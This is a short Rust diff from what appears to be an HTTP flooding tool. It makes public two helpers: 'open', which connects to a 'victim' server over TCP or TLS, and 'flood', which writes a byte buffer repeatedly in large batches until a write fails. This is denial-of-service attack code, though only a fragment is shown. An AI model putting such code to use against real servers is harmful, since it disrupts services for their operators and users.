@@ -20,7 +20,7 @@ attacks! {
 }
 
 /// Opens an HTTP/1.1 connection, over TLS if the server uses it.
-fn open(victim: &Victim<'_>, n: usize) -> Box<dyn Write> {
+pub fn open(victim: &Victim<'_>, n: usize) -> Box<dyn Write> {
     let stream: TcpStream = dial(victim.target.addr, n).unwrap();
     match &victim.target.tls {
         None => Box::new(stream),
@@ -34,7 +34,7 @@ fn open(victim: &Victim<'_>, n: usize) -> Box<dyn Write> {
 }
 
 /// Sends `bytes` up to `times` times, stopping when a write fails.
-fn flood(to: &mut impl Write, bytes: &[u8], times: usize) {
+pub fn flood(to: &mut impl Write, bytes: &[u8], times: usize) {
     let at_once = (64 * 1024 / bytes.len()).clamp(1, times);
     let many = bytes.repeat(at_once);
     for _ in 0..times / at_once {
